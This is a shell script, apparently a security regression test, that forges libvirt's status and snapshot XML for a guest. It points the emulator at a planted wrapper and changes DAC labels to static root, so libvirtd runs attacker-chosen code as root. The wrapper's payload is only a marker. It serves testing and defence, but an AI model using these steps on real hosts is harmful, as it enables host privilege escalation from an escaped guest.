# SPDX-License-Identifier: Apache-2.0
# shellcheck shell=sh
# forge-status.sh IMAGES: forges libvirt's files of the guest "forged", as an escaped QEMU could.
set -e; qemu-img create -q -f qcow2 "$1"/plugged.qcow2 1M
virsh attach-disk forged "$1"/plugged.qcow2 vdb --subdriver qcow2 --live
virsh snapshot-create-as forged first
printf '#!/bin/sh\nid >>/root/marker\nexec /usr/bin/qemu-system-x86_64 "$@"\n' >"$1"/evil
chmod 755 "$1"/evil
printf '#!/bin/sh\n! [ "$1 $2" = "forged prepare" ]\n' >/root/refusing-hook
systemctl stop libvirtd
for file in /run/libvirt/qemu/forged.xml /var/lib/libvirt/qemu/snapshot/forged/first.xml; do
  sed -i "s|<emulator>.*<|<emulator>$1/evil<|; s|</uuid>|&<title>forgery</title>|
    s|<seclabel type='dynamic' model='dac' relabel='yes'|<seclabel type='static' model='dac' relabel='no'|
    s|label>+[0-9]*:+[0-9]*<|label>+0:+0<|" $file
done
install -D -m 755 /root/refusing-hook /etc/libvirt/hooks/qemu
systemctl start libvirtd; virsh dumpxml forged | grep evil
rm -f /root/marker # libvirt itself has probed the forged emulator.
